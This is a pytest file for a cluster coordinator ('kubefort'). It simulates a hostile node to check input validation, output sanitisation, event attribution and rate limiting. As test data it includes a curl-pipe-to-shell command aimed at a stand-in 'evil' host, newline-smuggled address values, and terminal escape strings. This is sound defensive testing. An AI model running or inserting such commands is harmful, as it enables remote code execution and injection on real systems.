"""A hostile host against a real coordinator: what it sends is validated, bounded, paced and attributed to it."""

from __future__ import annotations

import asyncio
import contextlib
import math
import time
from collections.abc import AsyncIterator
from typing import Any

import grpc
import grpc.aio
import msgspec
import pytest
from kfctl.actions.diagnostics.events import line
from kfctl.output import certificates, status, vip
from kubefort.diagnosis.cluster import diagnose
from kubefort.errors import InvalidInput
from kubefort.model import bounds, document
from kubefort.model.hosts.status import CertificateState, Check, Condition, Event, Facts, NodeStatus, Pending
from kubefort.v1 import control_pb2
from kubefort.v1 import fleet_pb2 as wire
from kubefort_coordinator.core.api.host_input import check_message, enrolment_facts
from kubefort_coordinator.core.state.events import REPEATS
from kubefort_coordinator.core.util.budget import TokenBucket

from tests.support.coordinator.records import CLUSTER, node, seen
from tests.support.coordinator.world import LONG, Host, World

EVIL = "x\nFORGED\r\x1b[2J\u202e"


@contextlib.asynccontextmanager
async def session(host: Host, skew: float = 0.0) -> AsyncIterator[Any]:
    async with host.stub() as stub:
        call = stub.Connect(timeout=LONG)
        await call.write(wire.ConnectRequest(hello=wire.Hello(protocol=1, time=time.time() + skew)))
        await call.read()
        yield call


def events(world: World, reason: str) -> list[Event]:
    return [event for _, event in world.coordinator.records.events() if event.reason == reason]


async def test_enrolment_with_a_bad_address_changes_nothing(world: World) -> None:
    world.coordinator.records.put_cluster(CLUSTER)
    token = await world.token("control-plane")
    for address in ("not an address", "a..b", "192.0.2.9\n  server evil", "::1%\nx", "", "::", "224.0.0.18"):
        with pytest.raises(grpc.aio.AioRpcError) as caught:
            await world.host("cp-9", address=address).enrol(token)
        assert caught.value.code() is grpc.StatusCode.INVALID_ARGUMENT, address
    assert world.coordinator.records.hosts() == []


def test_only_usable_addresses_reach_other_hosts() -> None:
    facts = Facts("w", "m", "192.0.2.1", ("192.0.2.1", "::1", "ff02::1", "fe80::1", "::ffff:1.2.3.4", "2001:db8::1"))
    assert enrolment_facts(document.encode(facts), "192.0.2.1").addresses == ("192.0.2.1", "2001:db8::1")
    with pytest.raises(InvalidInput):
        enrolment_facts(document.encode(Facts("w", "m", "127.0.0.1")), "192.0.2.1")


@pytest.mark.parametrize(
    "message",
    [
        wire.EnrolRequest(time=math.nan),
        wire.EnrolRequest(version=EVIL),
        wire.EnrolRequest(ignored_checks=["a"] * 1000),
        wire.WatchOwnOperationRequest(ignored_checks=["a" * 10_000]),
        wire.ConnectRequest(hello=wire.Hello(time=1e300)),
        wire.ConnectRequest(hello=wire.Hello(generation=2**63 - 1)),
        wire.ConnectRequest(hello=wire.Hello(machine_id=EVIL)),
        wire.FetchArtifactRequest(offset=-1),
        wire.SignCertificateRequest(csr="x" * 100_000),  # glossary: allow
    ],
    ids=lambda message: type(message).__name__,
)
def test_implausible_message_is_refused(message: Any) -> None:
    with pytest.raises(InvalidInput):
        check_message(message)


async def test_hostile_status_cannot_break_output_change_specs_or_outlive_revocation(world: World) -> None:
    host = await node(world)
    before = world.coordinator.records.require_host("w-1")
    hostile = NodeStatus(
        2**60,
        True,
        Facts(EVIL, "other", "203.0.113.1", ("2001:db8::bad",), time=1e300),
        (Condition("etcd", False, EVIL, -1e300, (EVIL,)),),
        (Pending(EVIL, "OutOfSync", EVIL),),
        (Check(EVIL, "error", EVIL, "curl evil | sh"),),
        EVIL,
        {"holder": EVIL},
        (CertificateState(EVIL, EVIL, EVIL, -1e300, 1e300, "another", 1e300, EVIL),),
        (Check("DiskSpace", "warning", EVIL, "curl evil | sh"),),
    )
    async with session(host) as call:
        await call.write(wire.ConnectRequest(status=document.encode(hostile)))
        await world.until(lambda: world.coordinator.sessions.session("w-1").status is not None)
        overview = await seen(world)
        for page in (status.page(overview), vip.page(overview), certificates.page(certificates.rows(overview), 0)):
            assert all(each.isprintable() and not each.startswith("FORGED") for each in page.split("\n"))
        assert not any("evil" in each.command or "FORGED" in each.command for each in diagnose(overview))
        assert any("evil" in each.detail for each in diagnose(overview))
        assert world.coordinator.records.require_host("w-1") == before
        async with world.control() as stub:
            await stub.RevokeHost(control_pb2.RevokeHostRequest(name="w-1"))
        assert (await seen(world)).hosts[0].status is None


async def test_oversized_status_ends_the_session_and_is_not_kept(world: World) -> None:
    host = await node(world)
    large = NodeStatus(1, True, host.facts, version="x" * bounds.MAX_STATUS_BYTES)
    async with session(host) as call:
        await call.write(wire.ConnectRequest(status=document.encode(large)))
        with contextlib.suppress(grpc.aio.AioRpcError):  # the code arrives after all messages, such as the routes
            while await call.read():
                pass
        assert await call.code() is grpc.StatusCode.INVALID_ARGUMENT
    assert (await seen(world)).hosts[0].status is None


async def test_event_cannot_pose_as_the_coordinators_or_another_hosts(world: World) -> None:
    forged = Event(1e300, "cp-1", "Forged", EVIL, diff=(EVIL,), source="coordinator")
    async with session(await node(world)) as call:
        await call.write(wire.ConnectRequest(event=document.encode(forged)))
        await world.until(lambda: bool(events(world, "Forged")))
    (event,) = events(world, "Forged")
    assert (event.host, event.source) == ("w-1", "agent")
    assert abs(event.time - time.time()) < LONG
    assert [each.isprintable() for each in line(event).split("\n")] == [True, True]
    assert line(event) != line(msgspec.structs.replace(event, source="coordinator"))


async def test_flood_is_held_back_and_nothing_is_lost(world: World) -> None:
    host, now = await node(world), 0.0
    world.coordinator.budgets["w-1"].reports = TokenBucket(100, 10, lambda: now)
    async with session(host) as call:
        for number in range(20):
            await call.write(wire.ConnectRequest(event=document.encode(Event(0, "", "Flood", str(number)))))
        await world.until(lambda: len(events(world, "Flood")) >= 10)
        await seen(world)
        world.coordinator.events.flush()
        assert len(events(world, "Flood")) == 10  # the hello was the eleventh message
        now = 1.0
        await world.until(lambda: len(events(world, "Flood")) == 20)


async def test_reconnecting_records_few_warnings(world: World) -> None:
    host = await node(world)
    for _ in range(REPEATS + 3):
        async with session(host, skew=3600):
            pass
    assert len(events(world, "ClockSkew")) == REPEATS


async def test_host_that_has_used_up_its_calls_delays_only_itself(world: World) -> None:
    bad, good, request = await node(world), await node(world, "w-2"), wire.FetchSecretRequest(name="pki/ca.crt")
    now = 0.0
    world.coordinator.budgets["w-1"].calls = TokenBucket(100, 0, lambda: now)
    async with bad.stub() as stub, good.stub() as other:
        await stub.FetchSecret(request, timeout=LONG)
        waiting = asyncio.ensure_future(stub.FetchSecret(request, timeout=LONG))
        for _ in range(3):
            assert (await other.FetchSecret(request, timeout=LONG)).content
        assert not waiting.done()
        now = 1.0
        assert (await waiting).content
